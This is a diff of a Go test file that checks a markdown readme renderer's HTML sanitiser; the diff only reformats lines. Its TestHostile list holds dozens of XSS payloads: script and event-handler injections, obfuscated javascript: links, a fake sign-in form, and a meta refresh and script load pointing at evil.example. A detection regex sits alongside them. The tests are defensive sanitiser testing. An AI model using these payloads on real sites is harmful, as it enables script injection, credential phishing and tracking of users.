@@ -14,17 +14,24 @@ func readme(source string) markdown.Page {
 
 // TestHostile: a readme cannot run or load anything, change the page, or send input.
 func TestHostile(t *testing.T) {
-	forbidden := regexp.MustCompile(`(?i)<(script|style|iframe|object|embed|form|input|button|link|meta|base|svg|math|img|video|audio|source|template|textarea|select)|\son\w+=|style=|javascript:|data:|vbscript:|\sname=|\sid="(?:main|say|top)|srcset|<a[^>]*\sdownload|formaction|http-equiv`)
+	forbidden := regexp.MustCompile(
+		`(?i)<(script|style|iframe|object|embed|form|input|button|link|meta|base|svg|math|img|video|audio|source|template|textarea|select)|\son\w+=|style=|javascript:|data:|vbscript:|\sname=|\sid="(?:main|say|top)|srcset|<a[^>]*\sdownload|formaction|http-equiv`)
 	for _, source := range []string{
 		"<script>alert(1)</script>", "<ScRiPt src=//evil.example/x.js></sCrIpT>", "<img src=x onerror=alert(1)>", "<svg onload=alert(1)><script>1</script></svg>",
-		"[x](javascript:alert(1))", "[x](JaVaScRiPt:alert(1))", "[x](java\tscript:alert(1))", "[x](&#106;avascript:alert(1))", "[x](data:text/html,<script>1</script>)",
-		"![x](javascript:alert(1))", "![x](https://tracker.example/pixel.gif)", "<img src='https://tracker.example/p.gif' alt='logo' srcset='https://x.example/2x 2x'>",
+		"[x](javascript:alert(1))", "[x](JaVaScRiPt:alert(1))", "[x](java\tscript:alert(1))",
+		"[x](&#106;avascript:alert(1))", "[x](data:text/html,<script>1</script>)",
+		"![x](javascript:alert(1))", "![x](https://tracker.example/pixel.gif)",
+		"<img src='https://tracker.example/p.gif' alt='logo' srcset='https://x.example/2x 2x'>",
 		"<style>body{display:none}</style>", "<p style='position:fixed;inset:0'>x</p>", "<div class='notice' id='main'>x</div>", "<h1 id='say' name='main'>x</h1>",
 		"<iframe src=https://evil.example></iframe>", "<form action=https://evil.example><input name=password><button>Sign in</button></form>",
-		"<meta http-equiv=refresh content='0;url=https://evil.example'>", "<base href=https://evil.example/>", "<link rel=stylesheet href=https://evil.example/x.css>",
-		"<a href='https://x.example' onclick='alert(1)' target=_blank download>x</a>", "</main></body><script>alert(1)</script>", "<math><mtext></p><script>1</script>",
-		"<details open ontoggle=alert(1)><summary>x</summary></details>", "<noscript><p title=\"</noscript><img src=x onerror=alert(1)>\">", "<!--><img src=x onerror=alert(1)>-->",
-		"```html\"><script>alert(1)</script>\nx\n```", "<pre><code class='language-\" onclick=alert(1)'>x</code></pre>", "`<img src=x onerror=alert(1)>`\n\n<b>ok</b>", "<a href=\"//evil.example/<img src=x>\">x</a>",
+		"<meta http-equiv=refresh content='0;url=https://evil.example'>",
+		"<base href=https://evil.example/>", "<link rel=stylesheet href=https://evil.example/x.css>",
+		"<a href='https://x.example' onclick='alert(1)' target=_blank download>x</a>",
+		"</main></body><script>alert(1)</script>", "<math><mtext></p><script>1</script>",
+		"<details open ontoggle=alert(1)><summary>x</summary></details>",
+		"<noscript><p title=\"</noscript><img src=x onerror=alert(1)>\">", "<!--><img src=x onerror=alert(1)>-->",
+		"```html\"><script>alert(1)</script>\nx\n```", "<pre><code class='language-\" onclick=alert(1)'>x</code></pre>",
+		"`<img src=x onerror=alert(1)>`\n\n<b>ok</b>", "<a href=\"//evil.example/<img src=x>\">x</a>",
 		"[a]: javascript:alert(1)\n[x][a]", "<https://x.example/\"onmouseover=alert(1)>", "<textarea></textarea><template><script>1</script></template>",
 	} {
 		// Remove escaped text before searching.
@@ -67,14 +74,18 @@ func TestRender(t *testing.T) {
 		t.Errorf("relative links without a repository stay: %s", unknown.HTML)
 	}
 
-	if got := readme("[![a](https://img.shields.io/x)](https://x.example) ![](https://shields.io/y)").HTML; !strings.Contains(got, ">a</a>") || strings.Contains(got, "shields") {
+	if got := readme("[![a](https://img.shields.io/x)](https://x.example) ![](https://shields.io/y)").HTML; !strings.Contains(got, ">a</a>") ||
+		strings.Contains(got, "shields") {
 		t.Errorf("badges: %s", got)
 	}
 }
 
 // TestBalanced: all elements that a readme opens are closed, and it closes no others.
 func TestBalanced(t *testing.T) {
-	for _, source := range []string{"</table></div></main>", "<table><tr><td>x", "<details><summary>x", "<ul><li><b>x", "</li></ul></p></blockquote>", "<h2>x", "<pre>x", "<a href=https://x.example>x"} {
+	for _, source := range []string{
+		"</table></div></main>", "<table><tr><td>x", "<details><summary>x", "<ul><li><b>x",
+		"</li></ul></p></blockquote>", "<h2>x", "<pre>x", "<a href=https://x.example>x",
+	} {
 		out := readme(source).HTML
 		for _, tag := range []string{"div", "table", "details", "ul", "p", "b", "a", "pre", "blockquote", "h3"} {
 			if a, b := len(regexp.MustCompile("<"+tag+"[ >]").FindAllString(out, -1)), strings.Count(out, "</"+tag+">"); a != b {
